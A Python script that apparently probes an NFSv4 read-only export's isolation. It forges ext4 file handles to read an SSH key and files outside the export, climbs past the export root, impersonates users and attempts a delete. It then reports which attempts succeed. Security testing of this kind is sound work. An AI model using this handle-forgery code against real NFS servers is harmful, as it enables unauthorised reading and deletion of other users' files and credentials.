"""A hostile NFSv4.0 client (RFC 7530), run on the serving node in place of the read-only export's tunnel."""

import fcntl
import json
import os
import socket
import struct

GETFH, LOOKUP, LOOKUPP, PUTFH, PUTROOTFH, READ, REMOVE = 10, 15, 16, 22, 24, 25, 28
FS_IOC_GETVERSION = 0x80087601

with open("/var/lib/muster/run/share-exports.json") as table:
    export = next(it for it in json.load(table) if it["directory"] == "/srv/lab" and it["nodeId"] and not it["isWritable"])
os.setns(os.pidfd_open(export["server"]["pid"]), os.CLONE_NEWNET)
server = socket.create_connection(("127.0.0.1", 2050), source_address=(export["address"], 0))


def words(*numbers):
    return struct.pack(f">{len(numbers)}I", *numbers)


def opaque(data):
    return words(len(data)) + data + bytes(-len(data) % 4)


def compound(*operations, uid=0, gid=0):
    """Returns the results, or None if an operation fails."""
    credential = words(1) + opaque(words(0, 0, uid, gid, 1, gid))
    head = os.urandom(4) + words(0, 2, 100003, 4, 1) + credential + words(0, 0)
    call = head + words(0, 0, len(operations)) + b"".join(operations)
    server.sendall(words(1 << 31 | len(call)) + call)
    length = int.from_bytes(server.recv(4, socket.MSG_WAITALL)) % (1 << 31)
    reply = server.recv(length, socket.MSG_WAITALL)[24:]
    return reply[12:] if reply[:4] == words(0) else None


def lookups(path):
    return [words(LOOKUP) + opaque(name.encode()) for name in path.split("/")]


def inode(path):
    fd = os.open(path, os.O_RDONLY)
    return struct.pack("<I", os.fstat(fd).st_ino) + fcntl.ioctl(fd, FS_IOC_GETVERSION, bytes(8))[:4]


def forged(*paths):
    """An ext4 handle for a directory, or for a file and its parent."""
    genuine = compound(root, words(GETFH))[20:]
    return words(PUTFH) + opaque(genuine[:3] + bytes([len(paths)]) + genuine[4:8] + b"".join(map(inode, paths)))


root, read = words(PUTROOTFH), words(READ, 0, 0, 0, 0, 0, 0, 99)
results = {
    "key by name": compound(root, *lookups(".ssh/key"), read),
    "key by handle": compound(forged("/srv/lab/.ssh/key", "/srv/lab/.ssh"), read),
    "parent": compound(root, words(LOOKUPP)),
    "outside by name": compound(forged("/"), *lookups("home/user/secret"), read),
    "outside by handle": compound(forged("/home/user/secret", "/home/user"), read),
    "outside with a false parent": compound(forged("/home/user/secret", "/srv/lab"), read),
    "as root": compound(root, *lookups("foreign"), read),
    "as another user": compound(root, *lookups("foreign"), read, uid=3000, gid=3000),
    "removal": compound(root, words(REMOVE) + opaque(b"foreign")),
}
print(", ".join(name for name, result in results.items() if result))
